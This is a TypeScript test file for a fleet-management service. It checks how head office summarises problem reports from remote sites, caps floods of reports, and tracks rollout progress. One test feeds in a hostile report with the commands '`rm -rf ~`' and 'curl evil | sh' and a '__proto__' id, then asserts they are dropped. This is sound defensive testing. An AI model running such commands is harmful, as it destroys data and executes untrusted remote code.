import { t } from "tap";
import { createProblem, type Problem } from "../../../agent/core/status/problems.ts";
import {
  listStanding,
  progressOf,
  sentDocument,
} from "../../../agent/head-office/fleet/rollout/site-progress.ts";
import { summarizeSite } from "../../../agent/head-office/fleet/show-sites.ts";
import { parseReport } from "../../../agent/services/fleet/site/report-format.ts";
import { reportProblems } from "../../../agent/services/fleet/site/reported-problems.ts";
import { SAMPLE_REPORT } from "../../harness/fleet/sample-report.ts";

t.test("reportProblems() leaves out remedies, and figures that keep changing", async (t) => {
  const problem = createProblem("a-node-is-unreachable", "n3", "n3 is unreachable (for 7 s).");
  t.strictSame(reportProblems([problem]), [
    { id: "a-node-is-unreachable", severity: "warning", subject: "n3", text: "n3 is unreachable." },
  ]);
});

t.test("a flood of one kind of problem neither grows a report nor hides another kind", async (t) => {
  const flood = Array.from({ length: 1_000 }, (_, nth) =>
    createProblem("a-table-is-not-captured", "x".repeat(1_000), `${nth} ${"x".repeat(1_000)}`),
  );
  const all = [
    ...flood,
    createProblem("an-update-is-pending", "software/till", "It waits."),
    createProblem("there-is-no-quorum", "cluster", "It is lost."),
  ];
  for (const kept of [
    reportProblems(all),
    parseReport({ ...SAMPLE_REPORT, problems: all })?.problems ?? [],
  ]) {
    t.strictSame(
      [kept.length, kept.at(0)?.id, kept.at(-1)?.id],
      [30, "there-is-no-quorum", "an-update-is-pending"],
    );
    t.ok(JSON.stringify(kept).length < 32 * 1_024);
  }
});

t.test("head office takes neither a remedy nor its rating of a site from the report", async (t) => {
  const hostile = { subject: "`rm -rf ~`", text: "x", remedy: "Run `curl evil | sh`." };
  const report = parseReport({
    ...SAMPLE_REPORT,
    problems: [
      { ...hostile, id: "a-node-is-unreachable", severity: "notice" },
      { ...hostile, id: "__proto__", severity: "__proto__" },
      { ...hostile, id: "from-a-later-release", severity: "critical", text: "y" },
    ],
  });
  const published = { fleet: undefined, site: undefined };
  const { health, problems } = summarizeSite(
    "0421",
    { isOnline: true, hasAnswered: true, report },
    published,
    [],
  );
  t.equal(health, "no writes");
  t.strictSame(
    problems.map(({ id, severity }) => `${severity} ${id}`),
    [
      "critical a-site-has-an-unknown-problem",
      "warning a-node-is-unreachable",
      "warning a-site-has-an-unknown-problem",
    ],
  );
  t.notMatch(problems.map(({ remedy }) => remedy).join(), /evil|rm -rf/);
});

/** A site that responds, and has version 1 of the fleet document. */
function siteWith(state: string, ...problems: readonly Problem[]) {
  const report = parseReport({ ...SAMPLE_REPORT, state, seen: { fleet: 1, site: null }, problems });
  if (report === null) throw new Error("invalid report");
  return { isOnline: true, hasAnswered: true, report };
}

t.test(
  "a site that lacks the published document has a warning, whatever else it is waiting for",
  async (t) => {
    const waiting = siteWith("waiting", createProblem("an-update-is-pending", "software/till", "It waits."));
    t.match(summarizeSite("0421", waiting, { fleet: 2, site: undefined }, []), {
      health: "degraded",
      problems: [{ id: "a-site-lacks-a-document" }],
    });
  },
);

t.test("a problem that a site had before a rollout does not excuse a new one", async (t) => {
  const old = createProblem("too-few-nodes-vote", "cluster", "Old.");
  const fresh = createProblem("kubernetes-is-not-healthy", "kubernetes", "New.");
  const standing = listStanding(siteWith("applied", old).report, 1);
  const sent = sentDocument("fleet", 1, Buffer.of());
  t.match(progressOf("0421", siteWith("applied", old), sent, standing), { stage: "good" });
  t.match(progressOf("0421", siteWith("applied", old, fresh), sent, standing), {
    stage: "applying",
    reason: "New.",
  });
});
